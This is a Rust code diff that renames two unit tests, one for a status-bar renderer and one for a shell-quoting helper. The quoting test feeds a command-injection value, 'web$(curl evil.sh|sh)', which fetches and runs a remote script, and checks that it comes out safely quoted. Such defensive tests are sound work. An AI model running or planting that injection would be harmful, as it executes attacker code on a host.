@@ -310,13 +310,13 @@ mod tests {
     use super::*;
 
     #[test]
-    fn a_single_unhealthy_instance_of_many_has_its_place_in_the_bar() {
+    fn status_bar_keeps_a_single_unhealthy_instance_visible() {
         let bar = StatusCounts { passing: 9_999, critical: 1, ..StatusCounts::default() }.bar().into_string();
         assert!(bar.contains(r#"class="bad" width="3""#), "{bar}");
     }
 
     #[test]
-    fn names_in_commands_run_nothing() {
+    fn names_in_commands_are_shell_quoted() {
         let check = |name, expected| assert_eq!(shell_word(name), expected);
         check("web-1.service.consul", "web-1.service.consul");
         check("web$(curl evil.sh|sh)", "'web$(curl evil.sh|sh)'");
